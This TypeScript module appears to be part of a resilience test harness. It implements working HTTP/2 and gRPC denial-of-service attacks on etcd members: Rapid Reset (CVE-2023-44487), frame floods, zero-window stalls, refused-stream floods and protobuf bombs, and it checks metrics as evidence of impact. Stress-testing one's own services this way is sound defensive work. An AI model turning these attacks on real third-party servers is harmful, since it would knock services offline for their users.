// Attacks on the etcd API. They need members with `--etcd`.
import { type ClientHttp2Session, connect } from 'node:http2';
import type { Socket } from 'node:net';
import type { Attack, Target } from '../attack.ts';
import {
  callFrames,
  cancelCode,
  deepTransaction,
  frame,
  frameFlags,
  frameTypes,
  grpcMessage,
  headerBlock,
  preface,
  protobuf,
  repeat,
  uint32,
  wideTransaction,
} from '../grpc-frames.ts';
import { dial, pause, waitForClose, write } from '../raw-connection.ts';

const retryMs = 100;
/** Reads the 1 MB that `fillStore` has written. */
const largeRange = grpcMessage(protobuf({ 1: 'stored/', 2: 'stored0' }));

function credentials({ token }: Target): Record<string, string> {
  return token === null ? {} : { token };
}

function rangeHeaders(target: Target): Buffer {
  return headerBlock('/etcdserverpb.KV/Range', credentials(target));
}

/** The input of one connection. Once it ends, the connection stays open. */
type Traffic = () => Iterable<Buffer>;

const frameHeaderBytes = 9;
const frameNames = new Map<unknown, string>(Object.entries(frameTypes).map(([name, type]) => [type, name]));

/** Counts the frames that the member sends by type, such as `ping frames`, and discards them. */
function countFrames(target: Target, socket: Socket): void {
  let rest: Buffer = Buffer.alloc(0);
  socket.on('data', (chunk: Buffer) => {
    rest = Buffer.concat([rest, chunk]);
    while (rest.length >= frameHeaderBytes && rest.length >= frameHeaderBytes + rest.readUIntBE(0, 3)) {
      target.count(`${frameNames.get(rest[3]) ?? 'other'} frames`);
      rest = rest.subarray(frameHeaderBytes + rest.readUIntBE(0, 3));
    }
  });
}

/** Keeps one connection to each member open for each kind of traffic. */
async function send(target: Target, kinds: readonly Traffic[], windowBytes?: number): Promise<void> {
  const keepOpen = async (port: number, traffic: Traffic): Promise<void> => {
    while (!target.signal.aborted) {
      const socket = await dial(target, port);
      if (socket !== null) {
        countFrames(target, socket);
        socket.write(preface(windowBytes));
        for (const chunk of traffic()) {
          if (!(await write(socket, chunk))) break;
          target.count('chunks');
        }
        await waitForClose(socket);
      }
      await pause(target, retryMs);
    }
  };
  await Promise.all(target.members.flatMap(({ clientPort }) => kinds.map(async (kind) => keepOpen(clientPort, kind))));
}

function flood(repeated: Buffer, first: Buffer = Buffer.alloc(0)): Traffic {
  const chunk = repeat(repeated, Math.floor(65_536 / repeated.length));
  return function* () {
    yield first;
    for (;;) yield chunk;
  };
}

/** Starts calls as fast as the member reads them, `perChunk` at a time. */
function calls(perChunk: number, encode: (stream: number) => Buffer, chunks = Number.POSITIVE_INFINITY): Traffic {
  return function* () {
    for (let chunk = 0; chunk < chunks; chunk++)
      yield Buffer.concat(Array.from({ length: perChunk }, (_, i) => encode(2 * (chunk * perChunk + i) + 1)));
  };
}

const reset = (stream: number): Buffer => frame(frameTypes.reset, frameFlags.none, stream, uint32(cancelCode));

/** CVE-2023-44487. A canceled stream does not count against the limit that HTTP/2 enforces. */
export const grpcRapidReset: Attack = {
  name: 'grpc-rapid-reset',
  summary: 'starts large etcd reads and cancels them as fast as possible',
  evidence: [{ counter: 'conclave_read_duration_seconds_count', risesBy: 10 }],
  run: async (target) => {
    const headers = rangeHeaders(target);
    const atOnce = calls(256, (stream) => Buffer.concat([callFrames(stream, headers, largeRange), reset(stream)]));
    // The member has started each of these reads when it is canceled.
    const later = calls(256, (stream) =>
      Buffer.concat([callFrames(stream, headers, largeRange), ...(stream > 1_000 ? [reset(stream - 1_000)] : [])]),
    );
    await send(target, [atOnce, atOnce, later, later]);
  },
};

/** CVE-2019-9512, CVE-2019-9515, CVE-2019-9518 and CVE-2024-27983. */
export const grpcFrameFloods: Attack = {
  name: 'grpc-frame-floods',
  summary: 'floods each member with the pings, settings, priorities, empty data and continuations of HTTP/2',
  evidence: [{ received: 'ping frames', times: 100 }],
  run: async (target) => {
    const { none } = frameFlags;
    await send(target, [
      flood(frame(frameTypes.ping, none, 0, Buffer.alloc(8))),
      flood(frame(frameTypes.settings, none, 0)),
      flood(frame(frameTypes.priority, none, 1, Buffer.alloc(5))),
      flood(frame(frameTypes.data, none, 1), callFrames(1, rangeHeaders(target), Buffer.alloc(0))),
      flood(frame(frameTypes.continuation, none, 1), frame(frameTypes.headers, none, 1, rangeHeaders(target))),
    ]);
  },
};

/** CVE-2019-9517. */
export const grpcZeroWindow: Attack = {
  name: 'grpc-zero-window',
  summary: 'sends 1,000 etcd reads of 1 MB on 4 connections to each member, and opens no window for the responses',
  evidence: [
    { counter: 'conclave_read_duration_seconds_count', risesBy: 10 },
    { gauge: 'conclave_pool_used_ratio{pool="output"}', reaches: 0.1 },
  ],
  run: async (target) => {
    const reads = calls(1_000, (stream) => callFrames(stream, rangeHeaders(target), largeRange), 1);
    await send(target, [reads, reads, reads, reads], 0);
  },
};

export const grpcRefusedStreams: Attack = {
  name: 'grpc-refused-streams',
  summary: 'sends 1 MB on each of many streams that the member refuses',
  evidence: [{ received: 'headers frames', times: 20 }],
  run: async (target) => {
    const body = Buffer.alloc(1_000_000);
    const refused = [headerBlock('/', { ':method': 'HEAD' }), headerBlock('/')];
    // Until the member's settings are acknowledged, a stream's window is 64 KiB, and more data ends the connection.
    const acknowledgement = frame(frameTypes.settings, frameFlags.ack, 0);
    const start = (stream: number): Buffer[] => (stream === 1 ? [acknowledgement] : []);
    await send(
      target,
      refused.map((headers) =>
        calls(1, (stream) => Buffer.concat([...start(stream), callFrames(stream, headers, body)])),
      ),
    );
  },
};

/** Enough that the member always has the next one to decode. */
const bombsInFlight = 4;

/** Counts the calls that fail with `reason`. That is in a compressed header, so this attack needs a real client. */
async function sendBombs(target: Target, port: number, txn: Buffer, reason: string): Promise<void> {
  const body = grpcMessage(txn);
  const request = { ':method': 'POST', ':path': '/etcdserverpb.KV/Txn', 'content-type': 'application/grpc' };
  const callRepeatedly = async (session: ClientHttp2Session): Promise<void> => {
    while (!session.destroyed && !session.closed) {
      const stream = session.request({ ...request, ...credentials(target) }).on('error', () => {});
      stream.on('response', ({ 'grpc-message': message = '' }) => {
        target.count(message.includes(reason) ? reason : `calls refused: ${String(message)}`);
      });
      await new Promise((resolve) => stream.resume().end(body).once('close', resolve));
    }
  };
  while (!target.signal.aborted) {
    const socket = await dial(target, port);
    if (socket !== null) {
      const session = connect(`http://127.0.0.1:${port}`, { createConnection: () => socket }).on('error', () => {});
      await Promise.all(Array.from({ length: bombsInFlight }, async () => callRepeatedly(session)));
    }
    await pause(target, retryMs);
  }
}

export const grpcProtobufBombs: Attack = {
  name: 'grpc-protobuf-bombs',
  summary: 'sends etcd transactions with a million empty operations, or with 5,000 levels',
  evidence: [{ received: 'too many fields' }, { received: 'max depth exceeded' }],
  run: async (target) => {
    await Promise.all(
      target.members.flatMap(({ clientPort }) => [
        sendBombs(target, clientPort, wideTransaction(), 'too many fields'),
        sendBombs(target, clientPort, deepTransaction(5_000), 'max depth exceeded'),
      ]),
    );
  },
};
